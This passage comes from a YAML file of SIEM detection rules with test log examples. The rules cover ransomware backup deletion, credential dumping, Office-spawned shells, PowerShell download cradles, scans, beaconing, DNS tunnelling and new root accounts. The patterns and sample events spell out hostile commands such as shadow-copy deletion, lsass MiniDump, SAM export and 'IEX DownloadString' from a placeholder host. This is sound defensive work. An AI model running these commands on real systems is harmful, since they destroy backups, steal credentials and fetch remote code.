      "*psexesvc*", "*%COMSPEC%*", "*cmd.exe /c*", "*cmd /c*", "*powershell*", "*127.0.0.1*", "*localhost*", "*ADMIN$*",
      "*\\\\Windows\\\\Temp\\\\*", "*\\\\AppData\\\\*", "*\\\\Users\\\\Public\\\\*", "*rundll32*"))
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_data":{"ServiceName":"PSEXESVC","ImagePath":"%SystemRoot%\\PSEXESVC.exe"},"event_id":"7045"},"event":{"code":"7045"}}
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-2.example","event_data":{"ServiceName":"kx3","ImagePath":"C:\\Windows\\Temp\\kx3.exe"},"event_id":"7045"},"event":{"code":"7045"}}
        alarms: [srv-1.example, srv-2.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"System","computer_name":"srv-1.example","event_data":{"ServiceName":"Backup Agent","ImagePath":"\"C:\\Program Files\\Backup\\agent.exe\""},"event_id":"7045"},"event":{"code":"7045"}}
        alarms: []

  - id: backups-deleted
    version: 1
    title: The copies from which Windows can be restored are deleted
    description: >-
      Ransomware does this minutes before it encrypts the disks. Take the computer off the network now.
    severity: critical
    attack: [T1490]
    where: >-
      event.action == process_started and process.command_line like ("*vssadmin* delete shadows*", "*vssadmin* resize shadowstorage*",
      "*wmic* shadowcopy delete*", "*wbadmin* delete *catalog*", "*wbadmin* delete *backup*", "*bcdedit* recoveryenabled no*",
      "*bcdedit* bootstatuspolicy ignoreallfailures*", "*win32_shadowcopy*delete*")
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\vssadmin.exe","CommandLine":"vssadmin.exe Delete Shadows /All /Quiet"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [srv-1.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\vssadmin.exe","CommandLine":"vssadmin list shadows"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  - id: passwords-dumped
    version: 1
    title: A program copies the passwords of Windows
    description: >-
      The memory of lsass and the files SAM and ntds.dit hold the passwords of everybody who is logged in, or of the whole domain. Take the
      computer off the network, and change the passwords of all who used it.
    severity: critical
    attack: [T1003.001, T1003.002, T1003.003]
    where: >-
      event.action == process_started and process.command_line like ("*comsvcs*MiniDump*", "*comsvcs*#24*", "*procdump*lsass*", "*reg* save *hklm\\\\sam*",
      "*reg* save *hklm\\\\security*", "*ntdsutil*ifm*create*", "*ntdsutil*ac* i* ntds*", "*sekurlsa::*", "*lsadump::*", "*copy *GLOBALROOT*ntds.dit*")
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\rundll32.exe","CommandLine":"rundll32.exe C:\\windows\\System32\\comsvcs.dll, MiniDump 624 C:\\x.dmp full"},"event_id":"4688"},"event":{"code":"4688"}}
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-2.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\reg.exe","CommandLine":"reg save HKLM\\SAM C:\\x"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [srv-1.example, srv-2.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"srv-1.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\reg.exe","CommandLine":"reg save HKCU\\Software\\App C:\\app.hiv"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  - id: document-starts-shell
    version: 1
    title: A document or mail started a command line
    description: >-
      Word, Excel or Outlook ran a script, which is how most malware arrives. Take the computer off the network, and find the same document in
      other mailboxes.
    severity: high
    attack: [T1204.002, T1059]
    where: >-
      event.action == process_started
      and process.parent.executable like ("*\\\\winword.exe", "*\\\\excel.exe", "*\\\\powerpnt.exe", "*\\\\outlook.exe", "*\\\\onenote.exe")
      and process.executable like ("*\\\\cmd.exe", "*\\\\powershell.exe", "*\\\\pwsh.exe", "*\\\\wscript.exe", "*\\\\cscript.exe", "*\\\\mshta.exe",
      "*\\\\regsvr32.exe", "*\\\\certutil.exe", "*\\\\bitsadmin.exe")
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\mshta.exe","ParentProcessName":"C:\\Program Files\\Microsoft Office\\root\\Office16\\WINWORD.EXE","CommandLine":"mshta http://203.0.113.9/a"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\splwow64.exe","ParentProcessName":"C:\\Program Files\\Microsoft Office\\root\\Office16\\WINWORD.EXE","CommandLine":"splwow64.exe 12288"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  - id: padded-command
    version: 2
    title: A program was started with values that are too long for the other rules to read
    description: >-
      Padding can push the telling part of a command line out of the event. Read the line in event.original, or on the host if the event
      has the tag truncated. Some build tools have such command lines; make an exception for their hosts.
    severity: medium
    attack: [T1027.010]
    where: event.action == process_started and (tags has field_over_limit or tags has truncated)
    key: ['host.name?'] # The cut can come before the host.
    examples:
      - lines: # A long name in the header sets the same tag as 25 KiB of padding.
          - >-
            <13>Dec  1 10:00:00 pc-7.example a-program-whose-name-is-longer-than-syslog-allows-it-to-be: {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_id":"4688","event_data":{"NewProcessName":"cmd.exe"}},"event":{"code":"4688"}}
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","Message":"A new process has been created. cmd.exe      '
        alarms: [pc-7.example]
      - lines:
          - fields: {event.action: process_started, host.name: pc-7.example}
          - '<13>Dec  1 10:00:00 web-1 a-program-whose-name-is-longer-than-syslog-allows-it-to-be: ready'
        alarms: []

  - id: cut-windows-event
    version: 2
    title: An event of Windows was cut, so the other rules cannot read all of it
    description: >-
      Padding can hide what happened, even that a program was started. Read the whole event on its host. If ordinary events are this long,
      raise max_message_bytes of the input.
    severity: medium
    attack: [T1027.010]
    where: >-
      (tags has truncated or tags has field_over_limit) and event.action != process_started
      and (event.dataset like "windows.*" or (event.dataset == generic and tags has truncated
      and message like ("*winlog*", "*EventID*", "*Microsoft-Windows-*", "*CommandLine*", "*S-1-5-*", "*.exe*")))
    key: ['host.name?']
    examples:
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Task>      '
        alarms: [pc-7.example]
      - lines: # The line is whole, but the path of the service does not fit into its field.
          - fields: {event.dataset: windows.system, event.action: service_installed, host.name: pc-7.example, tags: field_over_limit}
        alarms: [pc-7.example]
      - lines: # A relay has cut it before the channel, which chooses the parser.
          - >-
            <13>Dec  1 10:00:00 pc-7.example beats: {"@timestamp":"2026-12-01T10:00:00.123Z","@metadata":{"beat":"winlogbeat"},
            "message":"A new process has been created. Process Command Line: cmd /c rem
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
            AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
        alarms: [pc-7.example]
      - lines:
          - '{"Hostname":"pc-7.example","EventID":4698,"Channel":"Security","TaskContent":"<Task/>"}'
          - '{"Hostname":"pc-7.example","EventID":4688,"Channel":"Security","CommandLine":"cmd.exe      '
        alarms: []

  - id: script-loads-program
    version: 1
    title: A script of PowerShell loads a program from the internet and runs it
    description: >-
      The program is never a file, so no scanner sees it. Find out which address it came from, and who else asked for it.
    severity: high
    attack: [T1059.001, T1105]
    where: >-
      event.action == process_started and process.executable like ("*\\\\powershell.exe", "*\\\\pwsh.exe")
      and process.command_line matches "(?i)(downloadstring|downloaddata|net[.]webclient|invoke-webrequest|iwr ).*(iex|invoke-expression)|(iex|invoke-expression).*(downloadstring|downloaddata|net[.]webclient|invoke-webrequest|iwr )"
    key: [host.name]
    examples:
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\WindowsPowerShell\\v1.0\\powershell.exe","CommandLine":"powershell -w hidden -c IEX (New-Object Net.WebClient).DownloadString('http://203.0.113.9/a')"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: [pc-7.example]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:00.123Z","winlog":{"channel":"Security","computer_name":"pc-7.example","event_data":{"SubjectUserName":"alice","NewProcessName":"C:\\Windows\\System32\\WindowsPowerShell\\v1.0\\powershell.exe","CommandLine":"powershell -c Invoke-WebRequest https://example.org/setup.msi -OutFile setup.msi"},"event_id":"4688"},"event":{"code":"4688"}}
        alarms: []

  # massif.yaml
  - id: source-silent
    version: 1
    title: A source of log lines has been silent for unusually long
    description: >-
      The machine is off, its network is broken, or somebody stopped its logs. Look whether it runs: massif get sources shows its last line.
    severity: medium
    attack: [T1562.006]
    where: event.dataset == massif and event.action == source_silent
    key: [host.name, labels.listener?, labels.application?]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: source_silent, host.name: web-1, labels.listener: syslog, labels.silent_s: '1800'}
        alarms: [web-1 syslog]
      - lines:
          - fields: {event.dataset: massif, event.action: source_back, host.name: web-1, labels.listener: syslog, labels.silent_s: '1800'}
        alarms: []

  - id: events-lost
    version: 2
    title: An edge lost log lines
    description: >-
      Lines came faster than the edge could take them, its disk is full, or a log was deleted before it was read to its end. An attacker can
      hide in such a gap: the message of the event says what was lost or may be lost, and massif status shows the edge.
    severity: high
    attack: [T1562.006]
    where: event.dataset == massif and event.action == loss and not exists labels.agent
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.lost: '900'}
        alarms: [edge1]
      - lines:
          - fields: {event.dataset: massif, event.action: started, host.name: edge1}
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.agent: edge1}
        alarms: []

  - id: agent-events-lost
    version: 1
    title: An agent lost log lines
    description: >-
      Lines came faster than the agent could take them, a log was deleted before it was read to its end, or the queue on its disk was
      damaged. An attacker can hide in such a gap: the message of the event says which of these it was.
    severity: high
    attack: [T1562.006]
    where: event.dataset == massif and event.action == loss and exists labels.agent
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: web-1, labels.agent: web-1, labels.lost: '900'}
        alarms: [web-1]
      - lines:
          - fields: {event.dataset: massif, event.action: loss, host.name: edge1, labels.lost: '900'}
        alarms: []

  - id: clock-changed
    version: 1
    title: The clock of an edge was set by more than a minute
    description: >-
      Times in logs are evidence, and a wrong clock makes them useless. Look whether the edge still asks its time servers.
    severity: medium
    attack: [T1070.006]
    where: event.dataset == massif and event.action == clock_stepped and (labels.step_ms > 60000 or labels.step_ms < -60000)
    key: [host.name]
    examples:
      - lines:
          - fields: {event.dataset: massif, event.action: clock_stepped, host.name: edge1, labels.step_ms: '-7200000'}
        alarms: [edge1]
      - lines:
          - fields: {event.dataset: massif, event.action: clock_stepped, host.name: edge1, labels.step_ms: '800'}
        alarms: []

  # network.yaml
  - id: connection-after-scan
    version: 1
    title: A firewall let a source through after it had refused it at many ports
    description: >-
      Somebody looked for an open door, and has found one. Look at what answers at this port, and whether it should.
    severity: medium
    attack: [T1595.001, T1190]
    where: event.dataset == massif.probe and event.action == connected_after_scan
    key: [source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 10
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=10{n} SYN'
          - '<4>Dec  1 10:01:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=443 SYN'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 30
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=22 SYN'
          - '<4>Dec  1 10:01:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=443 SYN'
        alarms: []

  - id: port-scan-inside
    version: 1
    title: A machine of your own network tried many ports of another one
    description: >-
      An intruder looks for the next machine, or somebody makes an inventory. Ask the owner of the source; if nobody scans, isolate it.
    severity: high
    attack: [T1046]
    # A firewall that has forgotten a connection refuses its answers. They go from the port of a service to a high one.
    where: >-
      event.category == network and event.action in (denied, connected) and event.outcome == failure
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7) and source.port > 1023 and destination.port < 32768
    key: [source.ip, destination.ip]
    distinct: destination.port
    threshold: 30
    window_seconds: 120
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 30
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.7 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=10{n} SYN'
        alarms: [10.0.0.66 10.0.1.7]
      - lines:
          - repeat: 60 # From the internet.
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=10{n} SYN'
          - repeat: 60 # Answers of a web server.
            line: '<4>Dec  1 10:05:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.1.7 DST=10.0.0.66 LEN=40 TTL=64 PROTO=TCP SPT=443 DPT=5{n} ACK FIN'
          - repeat: 60 # A program whose server is gone.
            line: '<4>Dec  1 10:05:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.7 LEN=40 TTL=64 PROTO=TCP SPT=44{n} DPT=5432 SYN'
        alarms: []

  - id: network-scan-inside
    version: 1
    title: A machine of your own network tried to reach very many others
    description: >-
      Worms and ransomware spread in this way. If the source is not a scanner of your own, take it off the network now.
    severity: high
    attack: [T1018, T1046, T1210]
    where: >-
      event.category == network and event.action in (denied, connected) and event.outcome == failure
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and destination.port in (22, 23, 135, 139, 445, 1433, 3306, 3389, 5432, 5900, 5985, 5986, 6379, 27017)
    key: [source.ip, destination.port]
    distinct: destination.ip
    threshold: 100
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 100
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.{n} LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=445 SYN'
        alarms: [10.0.0.66 445]
      - lines:
          - repeat: 99
            line: '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth1 OUT=eth0 SRC=10.0.0.66 DST=10.0.1.{n} LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=445 SYN'
        alarms: []

  - id: beaconing
    version: 1
    title: A machine reports to the same address on the internet all day, with next to no data
    description: >-
      Malware asks its master for orders in this way, and so do some updates and monitoring programs. Find out whose address it is, and which
      program connects to it.
    severity: low
    attack: [T1071.001, T1571]
    where: >-
      event.category == network and event.action == disconnected and labels.transport == tcp
      and labels.bytes_sent < 2000 and labels.bytes_received < 2000 and labels.bytes_received > 0
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
    key: [source.ip, destination.ip, destination.port]
    threshold: 600
    window_seconds: 43200
    close_seconds: 2592000
    examples:
      - lines:
          - repeat: 600
            every_seconds: 60
            line: '{"ts":"2026-12-01T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":310,"resp_bytes":120}'
        alarms: [10.1.1.7 203.0.113.9 443]
      - lines:
          - repeat: 900 # Real work.
            every_seconds: 30
            line: '{"ts":"2026-12-01T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"198.51.100.80","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":3100,"resp_bytes":91200}'
          - repeat: 300 # A mail program, every five minutes.
            every_seconds: 300
            line: '{"ts":"2026-12-02T00:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.8","id.orig_p":46408,"id.resp_h":"198.51.100.25","id.resp_p":993,"proto":"tcp","conn_state":"SF","duration":0.2,"orig_bytes":310,"resp_bytes":920}'
        alarms: []

  - id: data-volume
    version: 1
    title: A machine sent more than 10 GB to one address on the internet
    description: >-
      A backup, or somebody who takes your data away. Find out whose address it is; add the destinations of your backups to the condition.
    severity: medium
    attack: [T1048, T1567.002]
    where: >-
      event.category == network and event.action == disconnected
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
    key: [source.ip, destination.ip]
    sum: labels.bytes_sent
    threshold: 10_000_000_000
    window_seconds: 21600
    close_seconds: 604800
    examples:
      - lines:
          - repeat: 11
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":1000000000,"resp_bytes":91200}'
        alarms: [10.1.1.7 203.0.113.9]
      - lines:
          - repeat: 11 # A download.
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":91200,"resp_bytes":9000000000}'
          - repeat: 11 # Inside.
            every_seconds: 600
            line: '{"ts":"2026-12-01T10:00:00.000000Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"10.9.0.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","duration":500.2,"orig_bytes":9000000000,"resp_bytes":91200}'
        alarms: []

  - id: dns-tunnel
    version: 1
    title: A machine asked for very many long names
    description: >-
      Data can leave a network in the names of questions to name servers, past every firewall. Look at the domain that the names have in common.
    severity: medium
    attack: [T1071.004, T1048.003]
    where: >-
      event.action == dns_query and dns.question.name matches "^[^.]{30,}[.].*[.]"
      and not dns.question.name like ("*.in-addr.arpa", "*.ip6.arpa", "*.mcafee.com", "*.sophosxl.net", "*.spamhaus.net", "*.dnsbl.*", "*.cloudfront.net",
      "*.amazonaws.com", "*.akamai*", "*.azure.com", "*.windows.net", "*.googlevideo.com", "_*")
    key: [source.ip]
    distinct: dns.question.name
    threshold: 200
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 200
            line: '<30>Dec  1 10:00:00 gate dnsmasq[700]: query[TXT] 7a1f03c9e2b84d5566aa01b2c3d4e5f6{n}.t.evil.example from 10.0.0.66'
        alarms: [10.0.0.66]
      - lines:
          - repeat: 500
            line: '<30>Dec  1 10:00:00 gate dnsmasq[700]: query[A] host-{n}.example.org from 10.0.0.66'
          - repeat: 500
            line: '<30>Dec  1 10:10:00 gate dnsmasq[700]: query[A] 7a1f03c9e2b84d5566aa01b2c3d4e5f6.cdn.example.org from 10.0.0.66'
        alarms: []

  - id: zone-transfer-new
    version: 1
    title: A name server gave all names of a zone to an address for the first time
    description: >-
      The list shows an attacker every machine that has a name. If the address is not a new name server of yours, limit allow-transfer.
    severity: medium
    attack: [T1590.002]
    where: event.action == dns_zone_transfer and event.outcome == success
    key: [host.name]
    first_seen: source.ip
    learn_seconds: 604800
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - "<30>Nov  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51234 (example.org): transfer of 'example.org/IN': AXFR started (serial 1)"
          - "<30>Dec  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51235 (example.org): transfer of 'example.org/IN': AXFR started (serial 2)"
          - "<30>Dec  1 11:00:00 ns-1 named[700]: client @0x7f1 203.0.113.9#51236 (example.org): transfer of 'example.org/IN': AXFR started (serial 2)"
        alarms: [ns-1]
      - lines:
          - "<30>Nov  1 10:00:00 ns-1 named[700]: client @0x7f1 192.0.2.53#51234 (example.org): transfer of 'example.org/IN': AXFR started (serial 1)"
          - "<30>Dec  1 11:00:00 ns-1 named[700]: client @0x7f1 203.0.113.9#51236 (example.org): zone transfer 'example.org/AXFR/IN' denied"
        alarms: []

  - id: malware-not-blocked
    version: 1
    title: A firewall saw malware and let it through
    description: >-
      The firewall only reports here, it does not block. Look at the computer that received the file, and change the policy.
    severity: high
    attack: [T1204.002, T1105]
    where: event.category == malware and event.action == malware_detected and event.outcome == success
    key: [source.ip, destination.ip]
    examples:
      - lines:
          - '<14>Dec  1 10:00:02 pa-1 1,2026/12/01 10:00:02,012345678901,THREAT,virus,2561,2026/12/01 10:00:02,10.1.1.7,198.51.100.81,203.0.113.1,198.51.100.81,lan,example\alice,,web-browsing,vsys1,trust,untrust,ethernet1/2,ethernet1/1,to-siem,2026/12/01 10:00:02,28219,1,52983,80,28249,80,0x403000,tcp,alert,"a.exe",Trojan/Win32.x(1),any,medium,server-to-client'
        alarms: [10.1.1.7 198.51.100.81]
      - lines:
          - '<14>Dec  1 10:00:02 pa-1 1,2026/12/01 10:00:02,012345678901,THREAT,virus,2561,2026/12/01 10:00:02,10.1.1.7,198.51.100.81,203.0.113.1,198.51.100.81,lan,example\alice,,web-browsing,vsys1,trust,untrust,ethernet1/2,ethernet1/1,to-siem,2026/12/01 10:00:02,28219,1,52983,80,28249,80,0x403000,tcp,reset-both,"a.exe",Trojan/Win32.x(1),any,medium,server-to-client'
        alarms: []

  - id: malware-talks-to-internet
    version: 1
    title: A sensor recognised malware that talks to the internet
    description: >-
      The machine inside is infected and takes orders. Take it off the network, and look for others that talk to the same address.
    severity: high
    attack: [T1071, T1095]
    where: >-
      event.category == intrusion_detection and event.action == alert and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and labels.alert_category like ("A Network Trojan was detected", "Malware Command and Control Activity Detected", "*Domain Observed Used for C2*",
      "Crypto Currency Mining Activity Detected", "Targeted Malicious Activity was Detected", "Exploit Kit Activity Detected")
    key: [source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"10.1.1.7","src_port":40112,"dest_ip":"203.0.113.9","dest_port":443,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000001,"rev":1,"signature":"Beacon of a trojan","category":"Malware Command and Control Activity Detected","severity":1}}'
        alarms: [10.1.1.7]
      - lines: # Somebody outside tries something.
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"203.0.113.9","src_port":40112,"dest_ip":"10.1.1.9","dest_port":80,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000002,"rev":1,"signature":"Login page of a trojan","category":"A Network Trojan was detected","severity":1}}'
          - '{"timestamp":"2026-12-01T10:00:00.488362+0000","flow_id":1805461738637437,"event_type":"alert","src_ip":"10.1.1.7","src_port":40112,"dest_ip":"203.0.113.9","dest_port":443,"proto":"TCP","alert":{"action":"allowed","gid":1,"signature_id":9000003,"rev":1,"signature":"Old version of a browser","category":"Potential Corporate Privacy Violation","severity":1}}'
        alarms: []

  - id: remote-control-from-internet
    version: 1
    title: A machine accepts remote desktops or file shares from the internet
    description: >-
      Ransomware arrives at these ports more often than anywhere else. Close the port at the firewall, and let people use a VPN.
    severity: medium
    attack: [T1133, T1021.001]
    where: >-
      event.category == network and event.action in (connected, disconnected) and event.outcome == success
      and destination.port in (23, 445, 3389, 5900, 5985) and exists source.ip
      and not (event.dataset == iptables and not exists observer.ingress.interface.name)
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [destination.ip, destination.port]
    close_seconds: 604800
    examples:
      - lines:
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 11:00:00 gate kernel: [UFW ALLOW] IN=eth0 OUT= SRC=203.0.113.10 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
        alarms: [198.51.100.7 3389]
      - lines:
          - '<4>Dec  1 10:00:00 gate kernel: [UFW BLOCK] IN=eth0 OUT= SRC=203.0.113.9 DST=198.51.100.7 LEN=40 TTL=243 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.0.0.7 DST=198.51.100.7 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=3389 SYN'
          - '<4>Dec  1 10:00:00 gate kernel: [UFW ALLOW] IN= OUT=eth0 SRC=198.51.100.7 DST=203.0.113.9 LEN=40 TTL=64 PROTO=TCP SPT=44321 DPT=3389 SYN'
        alarms: []

  # privileges.yaml
  - id: new-administrator
    version: 1
    title: An account became a member of a group of administrators
    description: >-
      The account can do everything now. Ask who added it, and why; if nobody knows, remove it and look at what it did.
    severity: high
    attack: [T1098.007]
    where: >-
      event.action == group_member_added and group.name like (sudo, wheel, root, admin, docker, lxd, libvirt, shadow, disk, Administrators,
      "Domain Admins", "Enterprise Admins", "Schema Admins", "Backup Operators", "Account Operators", "Server Operators", "DnsAdmins",
      "Group Policy Creator Owners", Administratoren, "Dom?nen-Admins")
    key: [host.name, destination.user.name?, group.name]
    examples:
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'mallory' to group 'sudo'"
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'mallory' to shadow group 'sudo'"
          - '<86>Dec  1 10:05:00 web-1 gpasswd[708]: user mallory added by root to group docker'
        alarms: [web-1 mallory sudo, web-1 mallory docker]
      - lines:
          - >-
            {"@timestamp":"2026-12-01T10:00:08.123Z","event":{"code":"4728","provider":"Microsoft-Windows-Security-Auditing"},"winlog":{"task":"Security Group Management","channel":"Security","computer_name":"dc-1.example","event_id":"4728","event_data":{"MemberName":"CN=mallory,CN=Users,DC=example","TargetUserName":"Domain Admins","SubjectUserName":"bob"}}}
        alarms: ['dc-1.example CN=mallory,CN=Users,DC=example Domain Admins']
      - lines:
          - "<86>Dec  1 10:00:00 web-1 usermod[702]: add 'alice' to group 'printers'"
          - "<86>Dec  1 10:00:10 web-1 usermod[702]: delete 'alice' from group 'sudo'"
        alarms: []

  - id: second-root-account
    version: 2
    title: An account with the rights of root was made
    description: >-
      An account with the number 0 is root under another name, which is a common back door. Lock the account, then find out who made it.
    severity: critical
    attack: [T1136.001, T1098]
    where: >-
      (event.action == user_added and event.outcome == success and labels.new_uid == 0)
      or (event.action == user_changed and labels.property == UID and labels.new == 0)
    key: [host.name, destination.user.name]
    examples:
      - lines:
          - '2026-12-01T10:00:00.120000+00:00 web-1 useradd[700]: new user: name=mallory, UID=0, GID=0, home=/home/mallory, shell=/bin/bash, from=/dev/pts/0'
          - "<86>Dec  1 10:01:00 web-1 usermod[703]: change user 'bob' UID from '1002' to '0'"
        alarms: [web-1 mallory, web-1 bob]
      - lines:
